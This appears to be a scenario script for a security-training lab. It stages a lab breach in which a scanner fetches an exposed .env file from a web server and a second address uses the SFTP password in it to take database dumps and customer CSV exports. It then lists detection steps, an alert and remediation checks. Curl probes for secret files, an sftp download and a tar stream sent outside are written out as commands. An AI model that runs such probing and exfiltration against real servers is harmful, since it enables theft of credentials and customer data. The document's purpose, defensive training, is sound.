# A scanner fetches a .env file from web-1, and a second address uses its password to fetch the exports from db-1.
# After reports of scanners that collect .env files. Only data is stolen: nothing is written, and nothing stays running.
FROM=203.0.113.205 SECOND=203.0.113.206 WORD=made-up-3 DATA=/srv/exports
joins $FROM $SECOND
new_key reports reports@shop
on db-1 "useradd -m -s /bin/bash reports; echo reports:$WORD | chpasswd; install -d -m700 -o reports /home/reports/.ssh $DATA
  install -m600 -o reports /dev/stdin /home/reports/.ssh/authorized_keys; sqlite3 /var/lib/shop/shop.db .dump | gzip >$DATA/shop.sql.gz
  for m in 10 11 12; do sqlite3 -csv /var/lib/shop/shop.db 'select * from customers' >$DATA/customers-\$m.csv; done; chown reports $DATA/*" <"$LAB/keys/reports.pub"
printf '%s\n' APP_ENV=production "EXPORT_URL=sftp://reports:$WORD@db-1$DATA" MAIL_TOKEN=made-up |
  desk ssh -b "$CI" deploy@web-1 'sudo tee /var/www/html/.env >/dev/null; sudo systemctl reload nginx'
report() {
  desk ssh -n -b "$CI" reports@db-1 "wc -l $DATA/customers-12.csv" >/dev/null
}
habit login db-1 reports "$CI" reports
settle report

entry web-1 $FROM
entry db-1 $SECOND
reached db-1
password reports
exposed /var/www/html/.env

step web-1 - yes '\.env' "$FROM asks for several files, and gets /.env"
session web-1 "$FROM"
for p in .git/config .aws/credentials .env .env.bak phpinfo.php; do outside curl -so /dev/null -A python-requests/2.31 --interface $FROM "http://${IP[web-1]}/$p"; done
close
sleep $((3 * PAUSE))
step db-1 reports yes "$SECOND" "$SECOND logs in with the password from that file"
session db-1 "$SECOND|\breports\b"
printf '%s\n' "ls -l $DATA" "get $DATA/shop.sql.gz loot.gz" | outside WORD=$WORD SSH_ASKPASS="$LAB/bin/askpass" SSH_ASKPASS_REQUIRE=force \
  sftp "${SSH_OPTIONS[@]}" -o BindAddress=$SECOND -o PubkeyAuthentication=no "reports@${IP[db-1]}" >/dev/null
test -s "$LAB/outside/loot.gz"
also db-1 reports no 'sftp|shop\.sql\.gz' "fetches the dump by sftp"
report
step db-1 reports yes "$SECOND" "logs in again, without a terminal"
by_password $SECOND $WORD reports db-1 -n "tar cz -C $DATA ." >"$LAB/outside/received"
also db-1 reports no '\btar\b' "packs all exports into the connection"
sleep "$PAUSE"
alert db-1 "Large transfer from a database server to the internet"

their_addresses $FROM $SECOND
known_password $WORD reports db-1
# The file is the team's, and the application needs it.
way web-1 manual "nginx serves /var/www/html/.env" -- has_file web-1 /var/www/html/.env
way web-1 manual "the mail token in /var/www/html/.env"
keeps "the report, which logs in with its key" logs_in "$CI" reports db-1 "wc -l $DATA/customers-12.csv"
keeps "the application's settings" has_line web-1 /var/www/html/.env APP_ENV
